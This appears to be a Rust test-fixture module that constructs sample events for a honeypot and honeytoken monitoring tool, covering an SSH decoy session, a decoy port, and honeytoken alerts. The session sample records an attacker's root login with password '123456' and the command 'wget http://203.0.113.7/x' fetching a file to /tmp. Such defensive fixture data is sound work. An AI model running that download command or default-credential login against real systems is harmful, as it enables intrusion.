//! Sample events about decoys and honeytokens.

use netguard_core::{
    event::{DecoyLogin, DecoyPortEvent, DecoySessionEvent, DroppedFile, Engagement, Event, HoneytokenEvent},
    time::Timestamp,
};

pub(super) fn samples() -> [Event; 4] {
    let session = DecoySessionEvent {
        decoy: "nas-1".into(),
        session: "5f3a9c0e7b21".into(),
        service: "ssh".into(),
        target: "203.0.113.7".to_owned().into(),
        source_port: 40_112,
        destination: [192, 0, 2, 30].into(),
        port: 22,
        started_at: Timestamp::from_secs(1_767_268_820),
        duration_ms: 11_000,
        open: false,
        client: "SSH-2.0-Go".into(),
        fingerprint: "0123456789abcdef".repeat(2),
        logins: vec![DecoyLogin { user: "root".into(), password: "123456".into(), accepted: true }],
        commands: vec!["wget http://203.0.113.7/x".into(), "echo > /tmp/x".into()],
        command_count: 2,
        urls: vec!["http://203.0.113.7/x".into()],
        files: vec![DroppedFile { path: "/tmp/x".into(), sha256: "0123456789abcdef".repeat(4), bytes: 1 }],
        engagement: Some(Engagement { duration_ms: 9_000, adaptive: true, tested: false, continued: false }),
        techniques: ["T1110", "T1059", "T1105"].map(Into::into).into(),
    };
    let port = DecoyPortEvent {
        decoy: "nas-1".into(),
        service: "telnet".into(),
        port: 2323,
        open: true,
        reason: "10 sources tried it in the last hour".into(),
    };
    let used = HoneytokenEvent {
        honeytoken: "c41d07e9".into(),
        honeytoken_kind: "record".into(),
        place: "db-1:customers".into(),
        credential: true,
        target: Some(session.target.clone()),
        proven: true,
        agent: "nas-1".into(),
        seen_in: "the http decoy at 192.0.2.30:80".into(),
        techniques: vec!["T1078".into()],
    };
    let opened = HoneytokenEvent { credential: false, techniques: Vec::new(), ..used.clone() };
    [
        Event::DecoySession(Box::new(session)),
        Event::DecoyPort(port),
        Event::Honeytoken(used),
        Event::Honeytoken(opened),
    ]
}
